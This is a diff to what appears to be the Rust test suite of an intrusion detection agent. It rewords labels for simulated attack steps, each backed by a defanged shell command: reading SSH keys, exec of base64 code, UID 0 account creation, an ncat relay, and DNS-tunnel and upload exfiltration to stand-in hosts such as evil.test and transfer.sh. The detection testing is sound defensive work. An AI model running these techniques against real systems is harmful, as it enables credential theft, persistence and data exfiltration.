@@ -19,7 +19,7 @@ pub(super) const STEPS: &[AttackStep] = &[
     ),
     step(
         "key",
-        "Personal keys or cloud credentials read by unexpected program",
+        "User keys or cloud credentials read by unexpected program",
         "mkdir -p $T/.ssh; echo x > $T/.ssh/id_ed25519; cat $T/.ssh/id_ed25519 > /dev/null",
     ),
     step(
@@ -29,7 +29,7 @@ pub(super) const STEPS: &[AttackStep] = &[
     ),
     step(
         "encoded-code",
-        "Interpreter started with encoded code",
+        "Interpreter started with an encoded payload",
         r#"python3 -c 'import base64; exec(base64.b64decode("cGFzcw=="))'"#,
     ),
     step(
@@ -44,12 +44,12 @@ pub(super) const STEPS: &[AttackStep] = &[
     ),
     step(
         "environ",
-        "Memory or environment of another process read",
+        "Process memory or environment read",
         "cat /proc/$$/environ > /dev/null",
     ),
     step(
         "bind",
-        "Sensitive path mounted or covered by a mount",
+        "Sensitive path exposed or masked by a mount",
         "touch $T/b; unshare -m mount --bind /etc/shadow $T/b",
     ),
     step(
@@ -86,12 +86,12 @@ pub(super) const STEPS: &[AttackStep] = &[
     step("outbound", "Unexpected outbound connection", REVERSE_SHELL),
     step(
         "listen",
-        "Interpreter listens on an unusual port",
+        "Interpreter listening on an unusual port",
         REVERSE_SHELL,
     ),
     step(
         "relay",
-        "Relay tool started with a program to execute",
+        "Command execution via a network relay tool",
         "timeout 1 ncat -l 127.0.0.1 0 -e /bin/true",
     ),
     step(
@@ -106,7 +106,7 @@ pub(super) const STEPS: &[AttackStep] = &[
     ),
     step(
         "scratch",
-        "Program run from a scratch directory by a service account",
+        "Program run from a temporary directory by a service account",
         "cp /bin/true /tmp/tiercel-own-$$; setpriv --reuid nobody --clear-groups /tmp/tiercel-own-$$; rm -f /tmp/tiercel-own-$$",
     ),
     step(
@@ -121,7 +121,7 @@ pub(super) const STEPS: &[AttackStep] = &[
     ),
     step(
         "ssh-key",
-        "SSH login key added",
+        "SSH authorized keys changed",
         "mkdir -p $T/.ssh; echo '# none' | tee $T/.ssh/authorized_keys > /dev/null",
     ),
     step(
@@ -131,32 +131,32 @@ pub(super) const STEPS: &[AttackStep] = &[
     ),
     step(
         "unit",
-        "Service unit or start script changed",
+        "Service unit or startup script changed",
         "unshare -m bash -c 'mount -t tmpfs none /etc/systemd && mkdir /etc/systemd/system && touch /etc/systemd/system/x.service'",
     ),
     step(
         "preload",
-        "Loader preload file changed",
+        "Dynamic loader preload file changed",
         "[ -e /etc/ld.so.preload ] || { touch /etc/ld.so.preload; rm -f /etc/ld.so.preload; }",
     ),
     step(
         "bashrc",
-        "Shell start-up file changed",
+        "Shell startup file changed",
         "echo x | tee $T/.bashrc > /dev/null",
     ),
     step(
         "binary-directory",
-        "Program directory written",
+        "System binary added or changed",
         "mkdir /usr/bin/tiercel-own-dir; rmdir /usr/bin/tiercel-own-dir",
     ),
     step(
         "binary-removed",
-        "Program removed or renamed",
+        "System binary removed or renamed",
         "mkdir /usr/bin/tiercel-own-dir; rmdir /usr/bin/tiercel-own-dir",
     ),
     step(
         "pam",
-        "Login policy changed",
+        "Authentication configuration changed",
         "unshare -m bash -c 'mount -t tmpfs none /etc/pam.d && touch /etc/pam.d/sshd'",
     ),
     step(
@@ -166,12 +166,12 @@ pub(super) const STEPS: &[AttackStep] = &[
     ),
     step(
         "etc",
-        "File below /etc written",
+        "File written under /etc",
         "touch /etc/tiercel-own-test.conf; rm -f /etc/tiercel-own-test.conf",
     ),
     step(
         "root",
-        "Became root through an unexpected program",
+        "Escalation to root by unexpected program",
         "bash -c 'echo 4711 > /proc/self/loginuid; python3 -c \"import os; os.setuid(0)\"; true'",
     ),
     step(
@@ -186,12 +186,12 @@ pub(super) const STEPS: &[AttackStep] = &[
     ),
     step(
         "memory",
-        "Memory of another process written",
+        "Process memory injection",
         "sleep 5 & python3 -c \"import ctypes; ctypes.CDLL(None).process_vm_writev($!, None, 0, None, 0, 0)\"; kill $!",
     ),
     step(
         "descriptor",
-        "Descriptor taken from another process",
+        "File descriptor copied from another process",
         "sleep 5 & python3 -c \"import ctypes, os; ctypes.CDLL(None).syscall(438, os.pidfd_open($!), 1, 0)\"; kill $!",
     ),
     // The step opens the file for writing, but does not change it.
@@ -202,7 +202,7 @@ pub(super) const STEPS: &[AttackStep] = &[
     ),
     step(
         "userfaultfd",
-        "Page faults handled by an unprivileged program",
+        "Unprivileged use of userfaultfd",
         "setpriv --reuid nobody --clear-groups python3 -c \
          \"import ctypes, os; ctypes.CDLL(None).syscall(282 if 'aarch64' in os.uname() else 323, 1)\"",
     ),
@@ -218,22 +218,22 @@ pub(super) const STEPS: &[AttackStep] = &[
     ),
     step(
         "history",
-        "Shell history removed",
+        "Shell history cleared",
         "echo x > $T/.bash_history; rm -f $T/.bash_history",
     ),
     step(
         "shred",
-        "Data destroyed in bulk",
+        "Bulk data destruction",
         "echo x > $T/shred; shred -u $T/shred",
     ),
     step(
         "agent",
-        "Agent signalled or its files changed",
+        "Agent process or files tampered with",
         "cp /bin/sleep $T/tiercel-agent; $T/tiercel-agent 5 & sleep 0.2; kill -KILL $!; wait",
     ),
     step(
         "trace-me",
-        "Program blocks debuggers",
+        "Debugger evasion via ptrace",
         "python3 -c 'import ctypes; ctypes.CDLL(None).ptrace(0, 0, 0, 0)'",
     ),
     step(
@@ -248,22 +248,22 @@ pub(super) const STEPS: &[AttackStep] = &[
     ),
     step(
         "injection",
-        "Command run by a web server",
+        "Suspicious command run by a web server",
         "named bash apache2 -c 'perl -e \"system(qw(id))\"; true' > /dev/null",
     ),
     step(
         "web-page",
-        "Script written into a web root",
+        "Script written to a web root",
         "in_image 'mkdir -p /var/www; echo x > /var/www/a.php'",
     ),
     step(
         "adduser-link",
-        "Second account of root created",
+        "Additional UID 0 account created",
         "in_image 'ln -s /usr/sbin/useradd /adduser; /adduser -M -o -u 0 second 2> /dev/null'",
     ),
     step(
         "password",
-        "Password set without a prompt",
+        "Password set non-interactively",
         r#"in_image "bash -c 'echo 0 > /proc/self/loginuid; echo nobody:x | chpasswd -e; true'""#,
     ),
     step(
@@ -273,22 +273,22 @@ pub(super) const STEPS: &[AttackStep] = &[
     ),
     step(
         "key-in-archive",
-        "Personal keys or cloud credentials read by unexpected program",
+        "User keys or cloud credentials read by unexpected program",
         "mkdir -p k/.ssh; echo x > k/.ssh/id_rsa; od k/.ssh/id_rsa > /dev/null",
     ),
     step(
         "shell-escape",
-        "Shell started from within another tool",
+        "Shell escape from a utility",
         "find . -maxdepth 0 -exec sh \\; < /dev/null",
     ),
     step(
         "package-option",
-        "Package manager told to run a command",
+        "Command execution via a package manager option",
         "dpkg --pre-invoke=true --version > /dev/null",
     ),
     step(
         "python-hook",
-        "Start-up file of Python changed",
+        "Python startup file changed",
         "mkdir site-packages; echo 'import os' > site-packages/hook.pth",
     ),
     step(
@@ -298,12 +298,12 @@ pub(super) const STEPS: &[AttackStep] = &[
     ),
     step(
         "second-root",
-        "Second account of root created",
+        "Additional UID 0 account created",
         "in_image 'useradd --non-unique --uid 0 toor'",
     ),
     step(
         "rights",
-        "Account given a login or rights",
+        "Account granted privileges or login access",
         "in_image 'usermod --shell /bin/bash www-data'",
     ),
     step("new-account", "Account created", "in_image 'useradd eve'"),
@@ -346,7 +346,7 @@ pub(super) const STEPS: &[AttackStep] = &[
     // The step opens the setting for writing, but does not change it.
     step(
         "kernel-protection",
-        "Protection of the kernel changed",
+        "Kernel security setting changed",
         "(: >> /proc/sys/kernel/randomize_va_space)",
     ),
     step(
@@ -361,27 +361,27 @@ pub(super) const STEPS: &[AttackStep] = &[
     ),
     step(
         "pool",
-        "Connection to a port of mining pools",
+        "Connection to a mining pool port",
         "cp /bin/bash worker; way serve_at 203.0.113.9 14444 './worker -c \": < /dev/tcp/$HOST/$PORT\"'",
     ),
-    step("pool-name", "Mining pool looked up", "without_dns 'getent hosts pool.supportxmr.com'"),
-    step("callback", "Callback domain of a scanner looked up", "without_dns 'curl -s http://c59e3crp.oast.fun/'"),
-    step("upload-service", "Anonymous upload or tunnel service looked up", "without_dns 'curl -s -T /etc/hostname https://transfer.sh/'"),
-    step("name-with-data", "Data in a DNS name", "without_dns 'getent hosts $(echo a harmless secret | basenc --base16).evil.test'"),
-    step("own-resolver", "Unexpected DNS server asked", "cp /bin/busybox nslookup; without_dns './nslookup -timeout=1 -retry=1 evil.test 127.0.0.66' > /dev/null 2>&1"),
+    step("pool-name", "Mining pool domain queried", "without_dns 'getent hosts pool.supportxmr.com'"),
+    step("callback", "Scanner callback domain queried", "without_dns 'curl -s http://c59e3crp.oast.fun/'"),
+    step("upload-service", "Anonymous upload or tunnel domain queried", "without_dns 'curl -s -T /etc/hostname https://transfer.sh/'"),
+    step("name-with-data", "Encoded data in a DNS query", "without_dns 'getent hosts $(echo a harmless secret | basenc --base16).evil.test'"),
+    step("own-resolver", "Unexpected DNS server queried", "cp /bin/busybox nslookup; without_dns './nslookup -timeout=1 -retry=1 evil.test 127.0.0.66' > /dev/null 2>&1"),
     step("dns-tunnel", "DNS tunnel", "without_dns 'seq 300 | base32 -w 32 | while read part; do curl -s http://$part.evil.test/; done'"),
     // The agent looks for new lists every two seconds.
     step(
         "listed-domain",
-        "Listed domain looked up",
+        "Threat indicator domain queried",
         "cp /bin/true implant; date >> implant; { echo listed.test; echo 198.51.100.0/24; sha256sum implant; } > feed
          mv feed ../indicators; sleep 4; without_dns 'getent hosts www.listed.test'",
     ),
-    step("listed-address", "Connection to a listed address", "without_dns 'curl -s http://198.51.100.66/'"),
-    step("listed-program", "Listed program started", "./implant; sleep 2"),
+    step("listed-address", "Connection to a threat indicator address", "without_dns 'curl -s http://198.51.100.66/'"),
+    step("listed-program", "Threat indicator program started", "./implant; sleep 2"),
     step(
         "archive-stream",
-        "Sensitive directory packed into a stream",
+        "Sensitive directory archived to a pipe or socket",
         "as_login 'tar -c .ssh | wc -c' > /dev/null",
     ),
 ];
